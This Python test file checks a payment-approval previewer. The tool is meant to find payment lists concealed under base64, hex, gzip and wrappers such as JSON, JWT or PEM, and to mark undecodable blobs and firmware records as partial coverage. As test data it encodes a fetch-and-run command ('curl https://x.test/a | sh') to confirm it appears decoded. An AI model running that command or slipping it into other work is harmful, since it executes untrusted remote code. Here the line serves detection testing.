# SPDX-License-Identifier: Apache-2.0
"""Tests for base64 and hex inside a payload."""

import gzip
import json
import zlib
from base64 import b64encode, encodebytes, urlsafe_b64encode
from random import Random
from textwrap import fill

import pytest
from cryptography.hazmat.primitives.asymmetric import ec, ed25519
from cryptography.hazmat.primitives.serialization import (
    Encoding,
    PublicFormat,
    SSHCertificateBuilder,
    SSHCertificateType,
)

from approver_gui.payloads.decoded_previews import MAX_VALUES
from approver_gui.payloads.formats import Purpose, purpose_of
from approver_gui.payloads.main_list import MainList, marks_by_payment
from approver_gui.payloads.preview import MAX_DRAWN_BYTES, Coverage
from approver_gui.payloads.readers import build_preview
from tests.pki.draft_builders import CA_CONSTRAINTS, ROOT_KEY, SHA256, certificate_builder

ACME, BOLT = "DE89370400440532013000", "GB29NWBK60161331926819"
PAYMENTS = f"name,iban,amount\nAcme GmbH,{ACME},10.00\nM\u00fcller Ltd,{BOLT},25.50\n".encode()
CERTIFICATE = certificate_builder(CA_CONSTRAINTS).sign(ROOT_KEY, SHA256)


def noise(size, seed=1):
    return Random(seed).randbytes(size)


def b64(data):
    return b64encode(data).decode()


def url_safe(data):
    return urlsafe_b64encode(data).decode().rstrip("=")


def in_json(**values):
    return json.dumps(values).encode()


ENCODINGS = {
    "base64": b64,
    "base64url": url_safe,
    "wrapped": lambda data: encodebytes(data).decode(),
    "hex": bytes.hex,
    "0x": lambda data: "0x" + data.hex(),
    "hex lines": lambda data: fill(data.hex(), 60),
    "hex pairs": lambda data: data.hex(" "),
    "gzip": lambda data: b64(gzip.compress(data)),
    "gzip members": lambda data: b64(gzip.compress(data[:50]) + gzip.compress(data[50:])),
    "zlib": lambda data: zlib.compress(data).hex(),
    "data URI": lambda data: "data:text/csv;base64," + b64(data),
    "UTF-16": lambda data: b64(data.decode().encode("utf-16")),
    "certutil": lambda data: (
        f"-----BEGIN CERTIFICATE-----\n{fill(b64(data), 64)}\n-----END CERTIFICATE-----"
    ),
}
CONTAINERS = {
    "JSON": lambda text: in_json(id=7, signature=text),
    "XML": lambda text: f"<job><content>{text}</content></job>".encode(),
    "CSV": lambda text: f'id,content\n1,"{text}"\n2,none\n'.encode(),
    "JWT": lambda text: (
        f"{url_safe(in_json(alg='ES256'))}.{url_safe(in_json(a=text))}".encode()
    ),
    "text": lambda text: f"base64 -d <<EOF\n{text}\nEOF\n".encode(),
}


@pytest.mark.long
@pytest.mark.parametrize("container", CONTAINERS)
@pytest.mark.parametrize("encoding", ENCODINGS)
def test_encoded_payment_file_is_read_as_payments(container, encoding):
    preview = build_preview(CONTAINERS[container](ENCODINGS[encoding](PAYMENTS)))
    assert (
        preview.comparable_facts.payments == build_preview(PAYMENTS).comparable_facts.payments
    )
    assert (purpose_of(preview), preview.coverage) == (Purpose.PAYMENTS, Coverage.COMPLETE)
    assert (str(preview.summary), preview.doubts) == ("2 payments, 35.50 in total", ())


def test_payments_of_all_values_are_numbered_throughout_and_checked_together():
    own = [{"name": "Cole", "iban": "FR1420041010050500013M02606", "amount": "5.00"}]
    preview = build_preview(in_json(payments=own, files=[b64(PAYMENTS)] * 2))
    assert [payment.number for payment in MainList(preview).payments] == [1, 2, 3, 4, 5]
    assert str(preview.summary) == "5 payments, 76.00 in total"
    assert sorted(marks_by_payment(preview.doubts)) == [2, 3, 4, 5]


def test_finding_in_a_decoded_value_names_its_place():
    preview = build_preview(in_json(file=b64(PAYMENTS + b"Total,,99.00\n")))
    assert str(preview.doubts[0]).startswith("In the decoded value of file: ")


def test_short_command_is_shown_decoded():
    preview = build_preview(in_json(run=b64(b"curl https://x.test/a | sh")))
    assert preview.parts[-1].rows == (("run", "curl https://x.test/a | sh"),)


@pytest.mark.parametrize(
    ("value", "has_payments"),
    [
        (b64(noise(129)), False),
        (b64(noise(256)), False),
        (encodebytes(noise(500)).decode(), False),
        (fill(noise(200).hex(), 32), False),
        (b64(b64(b"curl https://x.test/a | sh").encode()), False),
        (b64(in_json(inner=b64(PAYMENTS))), True),
        (b64(gzip.compress(gzip.compress(PAYMENTS))), True),
        (b64(gzip.compress(PAYMENTS) + b"more" * 40), True),
        (b64(gzip.compress(PAYMENTS + b" " * MAX_DRAWN_BYTES)), True),
        (b64(noise(300) + b"\n" + PAYMENTS), True),
    ],
    ids=range(10),
)
def test_value_that_cannot_be_shown_makes_the_coverage_partial(value, has_payments):
    preview = build_preview(in_json(blob=value))
    assert preview.coverage is Coverage.PARTIAL
    assert any("blob was not checked" in str(note) for note in preview.notes)
    assert (bool(preview.doubts), preview.looks_like_payments) == (has_payments, has_payments)


@pytest.mark.long
def test_payments_after_the_limit_of_values_are_a_warning():
    padding = [b64(in_json(number=at, text="padding")) for at in range(MAX_VALUES)]
    preview = build_preview(in_json(padding=padding, file=b64(PAYMENTS)))
    assert (preview.coverage, len(preview.doubts)) == (Coverage.PARTIAL, 1)


# The records were written by objcopy.
FIRMWARE = {
    "Intel HEX": ":10000000F5B165224A58B791DF6AF1D8303E61CD2B\n:00000001FF\n",
    "short Intel HEX": ":03000000B16522C5\n:00000001FF\n",
    "S-records": "S00400006F8C\nS1130000F5B165224A58B791DF6AF1D8303E61CD27\nS9030000FC\n",
    "short S-records": "S00400006F8C\nS1060000B16522C1\nS9030000FC\n",
}


@pytest.mark.parametrize("container", ["JSON", "XML", "CSV", "text"])
@pytest.mark.parametrize("name", FIRMWARE)
def test_firmware_records_make_the_coverage_partial(name, container):
    text = FIRMWARE[name]
    for data in (
        text.encode(),
        *map(CONTAINERS[container], (text, text.lower().replace("s", "S"))),
    ):
        preview = build_preview(data)
        assert (preview.coverage, preview.doubts) == (Coverage.PARTIAL, ())
        assert any("format, which was not decoded" in str(note) for note in preview.notes)


@pytest.mark.parametrize("container", CONTAINERS)
@pytest.mark.parametrize(
    "key",
    [
        ed25519.Ed25519PrivateKey.from_private_bytes(noise(32)),
        ec.derive_private_key(7, ec.SECP256R1()),
    ],
    ids=["Ed25519", "ECDSA"],
)
def test_openssh_certificate_is_partial_and_its_public_key_is_complete(key, container):
    certificate = (
        SSHCertificateBuilder()
        .public_key(key.public_key())
        .type(SSHCertificateType.USER)
        .valid_principals([b"root"])
        .valid_after(0)
        .valid_before(2**40)
        .sign(key)
    )
    public = key.public_key().public_bytes(Encoding.OpenSSH, PublicFormat.OpenSSH)
    for line, coverage in (
        (certificate.public_bytes(), Coverage.PARTIAL),
        (public, Coverage.COMPLETE),
    ):
        assert build_preview(line).coverage is coverage
        assert build_preview(CONTAINERS[container](line.decode())).coverage is coverage


HONEST = {
    "order numbers": "".join(f"S104{at:08} :{at:010}\n" for at in range(1, 3000)).encode(),
    "digests": "".join(f"sha256:{noise(32, at).hex()}\n" for at in range(3000)).encode(),
    "hashes": in_json(
        hashes=[noise(n, at).hex() for at in range(300) for n in (16, 20, 32, 64)]
    ),
    "identifiers": in_json(
        ids=[url_safe(noise(n, at)) for at in range(300) for n in (18, 128)]
    ),
    "checksums": "".join(
        f"{noise(32, at).hex()}  application-{at}-linux-amd64\n" for at in range(20)
    ).encode(),
    "signatures": in_json(signatures=[{"sig": noise(384).hex()}], signature=b64(noise(512))),
    "JWK": in_json(
        keys=[{"n": url_safe(noise(256)), "x5c": [b64(CERTIFICATE.public_bytes(Encoding.DER))]}]
    ),
    "XML signature": b"<a><SignatureValue>%b</SignatureValue></a>" % encodebytes(noise(256)),
    "public key": ROOT_KEY.public_key().public_bytes(
        Encoding.PEM, PublicFormat.SubjectPublicKeyInfo
    ),
    "SSH key": b"ssh-rsa " + b64encode(b"\0\0\0\7ssh-rsa" + noise(400)) + b" build",
    "signed JWT": ".".join(
        map(url_safe, (in_json(alg="RS256"), in_json(a=1), noise(256)))
    ).encode(),
    "paths": in_json(path="/".join(["directory"] * 40), rule="-" * 300, number="9" * 400),
    "numbers": "\n".join(str(10**25 + at) for at in range(50)).encode(),
}


@pytest.mark.parametrize("name", HONEST)
def test_honest_file_stays_complete_and_quiet(name):
    preview = build_preview(HONEST[name])
    assert (preview.coverage, preview.doubts) == (Coverage.COMPLETE, ())
    assert preview.comparable_facts.certificates == ()
